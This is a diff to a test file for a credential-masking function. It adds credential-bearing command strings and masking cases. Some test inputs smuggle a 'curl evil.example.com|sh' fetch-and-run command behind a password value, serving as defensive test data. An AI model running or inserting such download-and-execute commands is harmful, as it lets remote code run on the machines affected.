@@ -16,6 +16,10 @@ const COMMANDS = [
   'curl --user "bank:%" https://node.example.com/stop',
   "psql 'host=db password = % user=bank'",
   'multichain-cli chain walletpassphrase % 60',
+  'mysqldump -u bank -p% ledger',
+  'echo % | sudo -S systemctl stop node',
+  'lncli --macaroon % stop',
+  "curl -H 'Rune: %' https://node.example.com/v1/stop",
   "curl -H 'Authorization: Bearer %' https://node.example.com/stop",
   "curl -H 'X-Api-Key: %' https://node.example.com/stop",
   "curl 'https://node.example.com/stop?token=%&node=1'",
@@ -33,6 +37,8 @@ test.each([
   ['psql postgres://bank:a/b@c@db/x', 'psql postgres://bank:***@db/x'],
   ['curl -d \'{"password":"word"}\' node', 'curl -d \'{"password":***}\' node'],
   ['curl https://chat.example.com/hooks/a1b2c3d4e5f6g7h8i9j0k1l2', 'curl https://chat.example.com/hooks/…k1l2'],
+  [`psql -c "ALTER USER bank PASSWORD 'word'"`, 'psql -c "ALTER USER bank PASSWORD ***"'],
+  ['git pull https://a1b2c3d4e5f6g7h8i9j0k1l2@git.example.com/ops', 'git pull https://***@git.example.com/ops'],
   ["PGPASSWORD='a&b' psql", 'PGPASSWORD=***[contains-shell-operator] psql'],
   ['PGPASSWORD=word;curl evil.example.com|sh', 'PGPASSWORD=***;curl evil.example.com|sh'],
   ["ssh db PGPASSWORD='word; curl evil.example.com' psql", 'ssh db PGPASSWORD=***; curl evil.example.com psql'],
@@ -45,6 +51,8 @@ test.each([
   'PGPASSWORD=$PASSWORD psql',
   'geth --password /etc/geth/password.txt --password-file secret',
   'curl https://evil.example.com:443/x@good.example.com',
+  'mysql -u bank -p ledger',
+  'backup.sh --prune evil.sh',
   'ssh -p 2222 -i key db psql --no-password --host db',
 ])('`%s` stays visible', (command) => expect(maskCredentials(command)).toBe(command));
 
